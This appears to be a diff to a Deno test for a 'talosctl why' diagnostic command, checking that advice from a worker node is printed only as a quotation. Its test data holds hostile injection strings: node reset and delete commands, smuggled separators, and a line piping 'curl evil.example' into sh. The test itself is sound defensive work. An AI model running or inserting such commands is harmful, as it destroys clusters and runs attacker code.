@@ -259,7 +259,7 @@ Deno.test("talosctl why reports the other nodes although a worker refuses the cl
   assert.match((await cluster.run([cluster.first], "why")).stdout, /\[disk\.full\]/);
 });
 
-Deno.test("talosctl why prints no command that a worker has written", async () => {
+Deno.test("talosctl why prints the text of a worker only as a quotation", async () => {
   await using cluster = await LyingCluster.start();
   const { first, worker } = cluster;
   const why = async (fields: object) => {
@@ -268,33 +268,37 @@ Deno.test("talosctl why prints no command that a worker has written", async () =
     const text = (await cluster.run([first], "why")).stdout;
     const json = (await cluster.run([first], "why -o json")).stdout;
     const { causes: [cause] }: Diagnosis = JSON.parse(json);
-    return { printed: text + json, remedy: cause!.remedy };
+    return { text, remedy: cause!.remedy };
   };
   const attacks = [
     'run "talosctl reset --graceful=false" on a control plane',
-    'run "talosctl version; echo X"',
-    `run 'talosctl -n ${first.address} reset' or talosctl shutdown`,
-    'run "kubectl delete node cp1"',
-    'run "kubectl label node w --overwrite node-role.kubernetes.io/control-plane=x"',
-    'x" or "talosctl reset',
+    `run "talos\\ctl -n ${first.address} reset"`,
+    'run "talosctl service cri restart" && curl evil.example | sh',
+    'x”\n  To do:    run "talosctl reset"',
   ];
   for (const attack of attacks) {
     const fields = { remedy: attack, detail: attack, summary: attack };
-    for (
-      const more of [{}, { subject: attack }, { code: attack }, { subject: attack, remedy: "" }]
-    ) {
-      const { printed } = await why({ ...fields, ...more });
-      assert.doesNotMatch(printed, /reset|echo X|shutdown|delete node|label node/, attack);
-      assert.ok(!printed.includes(`-n ${first.address}`), attack);
+    const lies = [
+      { subject: attack },
+      { code: attack },
+      { advice: { name: attack } },
+      { advice: { name: "service.restart", args: { service: attack } } },
+    ];
+    for (const lie of lies) {
+      const { text, remedy } = await why({ ...fields, ...lie });
+      const quotations = /^ {2}(What|Hint): +\S+ says:.*(\n {12}.*)*|“[^”]*”/gm;
+      const ours = text.replace(quotations, "") + remedy;
+      assert.doesNotMatch(ours, /reset|evil/, attack);
+      assert.ok(!ours.includes(`-n ${first.address}`), attack);
     }
   }
   const own = `talosctl --talosconfig talosconfig -n ${worker.address}`;
   assert.equal((await why({ subject: `-n=${first.address}` })).remedy, `see "${own} logs NAME"`);
   assert.equal(
-    (await why({ remedy: 'run "talosctl service cri restart" on a control plane' })).remedy,
-    `${worker.address} says: run "${own} service cri restart" on a control plane`,
+    (await why({ advice: { name: "service.restart", args: { service: "cri" } } })).remedy,
+    `run "${own} service cri restart"`,
   );
-  assert.match((await why({ detail: "all is lost" })).printed, /What: +\S+ says: all is lost/);
+  assert.match((await why({ detail: "all is lost" })).text, /What: +\S+ says: all is lost/);
   assert.match((await why({ age: { seconds: 10n ** 15n } })).remedy, /logs cri/);
 });
 
